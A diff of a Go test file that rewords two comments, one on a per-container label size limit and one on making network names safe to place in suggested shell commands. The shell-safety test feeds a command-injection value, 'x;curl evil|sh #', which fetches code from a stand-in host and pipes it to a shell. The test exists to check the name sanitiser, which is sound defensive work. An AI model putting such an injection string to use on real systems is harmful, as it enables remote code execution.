@@ -76,7 +76,7 @@ func TestAsk(t *testing.T) {
 	}
 }
 
-// TestLargeLabels: the limit is for each container, and not for all. If one is too large, the error says so.
+// TestLargeLabels: the size limit applies to each container, not to the list. If one is too large, the error says so.
 func TestLargeLabels(t *testing.T) {
 	item := func(id string, size int) string {
 		return `{"Id":"` + id + `","Labels":{"x":"` + strings.Repeat("x", size) + `"}}`
@@ -102,7 +102,7 @@ func TestPath(t *testing.T) {
 	}
 }
 
-// TestPlain: names of networks stand in commands for the user.
+// TestPlain: network names appear in suggested commands, so they must be safe in a shell.
 func TestPlain(t *testing.T) {
 	for name, want := range map[string]string{"shop_default": "shop_default", "x;curl evil|sh #": "0123456789ab", "-f": "0123456789ab", "é": "0123456789ab"} {
 		if got := shellSafeName(name, "0123456789abcdef"); got != want {
